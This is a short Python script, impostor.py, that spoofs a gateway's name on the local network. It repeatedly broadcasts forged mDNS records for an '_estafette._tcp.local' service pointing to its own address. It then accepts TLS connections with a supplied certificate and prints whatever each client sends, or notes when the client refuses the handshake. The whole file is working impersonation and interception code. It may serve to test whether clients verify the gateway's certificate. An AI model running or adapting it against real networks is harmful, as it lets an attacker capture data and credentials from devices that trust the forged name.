"""Claims a gateway's name by mDNS, and prints all that those who believe it send.

    impostor.py NAME ADDRESS PORT CERTIFICATE KEY
"""

from __future__ import annotations

import socket
import ssl
import struct
import sys
import threading
import time

GROUP = ("224.0.0.251", 5353)
TYPE = "_estafette._tcp.local"


def labels(name: str) -> bytes:
    return b"".join(bytes([len(label)]) + label.encode() for label in name.split(".")) + b"\0"


def record(name: str, kind: int, data: bytes) -> bytes:
    return labels(name) + struct.pack("!HHIH", kind, 1, 120, len(data)) + data


def announce(name: str, address: str, port: int) -> None:
    service = f"{name}.{TYPE}"
    answer = struct.pack("!6H", 0, 0x8400, 0, 4, 0, 0) + b"".join([
        record(TYPE, 12, labels(service)),
        record(service, 33, struct.pack("!3H", 0, 0, port) + labels("impostor.local")),
        record(service, 16, b"\0"),
        record("impostor.local", 1, socket.inet_aton(address)),
    ])
    with socket.socket(socket.AF_INET, socket.SOCK_DGRAM) as out:
        out.bind((address, GROUP[1]))
        while True:
            out.sendto(answer, GROUP)
            time.sleep(1)


def main(name: str, address: str, port: str, certificate: str, key: str) -> None:
    tls = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    tls.load_cert_chain(certificate, key)
    with socket.create_server(("", int(port))) as server:
        threading.Thread(target=announce, args=(name, address, int(port)), daemon=True).start()
        while True:
            connection, (caller, _) = server.accept()
            connection.settimeout(5)
            try:
                with tls.wrap_socket(connection, server_side=True) as secure:
                    print("heard", caller, secure.recv(65536), flush=True)
            except OSError as error:
                print("refused by", caller, error, flush=True)


if __name__ == "__main__":
    main(*sys.argv[1:])
